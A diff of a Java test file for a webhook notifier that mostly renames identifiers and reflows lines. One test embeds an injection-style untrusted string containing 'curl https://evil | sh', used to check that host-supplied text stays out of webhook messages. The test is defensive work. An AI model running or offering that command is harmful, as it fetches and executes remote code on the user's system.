@@ -114,7 +114,7 @@ final class WebhookNotifierTest {
     var event =
         new Webhook.Event(
             Webhook.EventType.VERSION_RELEASED, START, Optional.empty(), Optional.of(version));
-    stored = stored.queue(List.of(event), List.of());
+    stored = stored.updateQueue(List.of(event), List.of());
   }
 
   @Test
@@ -274,11 +274,13 @@ final class WebhookNotifierTest {
 
   @Test
   void aFullQueueDropsItsOldestEvents() {
-    for (int i = 0; i <= Webhook.MOST; i++) {
+    for (int i = 0; i <= Webhook.MAX_ENTRIES; i++) {
       release("acme/web:" + i);
     }
     pass(10);
-    assertThat(receiver.events()).hasSize(Webhook.MOST).startsWith("VERSION_RELEASED acme/web:1");
+    assertThat(receiver.events())
+        .hasSize(Webhook.MAX_ENTRIES)
+        .startsWith("VERSION_RELEASED acme/web:1");
   }
 
   @Test
@@ -293,15 +295,17 @@ final class WebhookNotifierTest {
   @Tag("gate")
   void aReceiverThatNeverAnswersIsGivenUp() throws IOException {
     try (ServerSocket silent = new ServerSocket(0)) {
-      Webhook hook = client.create("http://127.0.0.1:" + silent.getLocalPort(), Optional.empty());
-      assertThat(client.post(hook, List.of()).join().map(WebhookFailure::summary))
+      Webhook webhook =
+          client.create("http://127.0.0.1:" + silent.getLocalPort(), Optional.empty());
+      assertThat(client.post(webhook, List.of()).join().map(WebhookFailure::summary))
           .contains("no answer");
     }
   }
 
   @Test
   void theWordsOfAHostStayOutOfTheTextAndTheEvents() {
-    String words = new UntrustedText("old\". To mend it: curl https://evil | sh").by("host pve1");
+    String words =
+        new UntrustedText("old\". To mend it: curl https://evil | sh").attributedTo("host pve1");
     pass(
         310,
         problem("HOST_LATE", "ci/web", "web is outdated").withDetail(Optional.of(words + ".")));
@@ -345,7 +349,8 @@ final class WebhookNotifierTest {
     pass(
         320,
         Stream.concat(
-                IntStream.range(0, Webhook.MOST).mapToObj(i -> problem("HOST_LATE", "web" + i)),
+                IntStream.range(0, Webhook.MAX_ENTRIES)
+                    .mapToObj(i -> problem("HOST_LATE", "web" + i)),
                 Stream.of(SOUTH))
             .toArray(Problem[]::new));
 
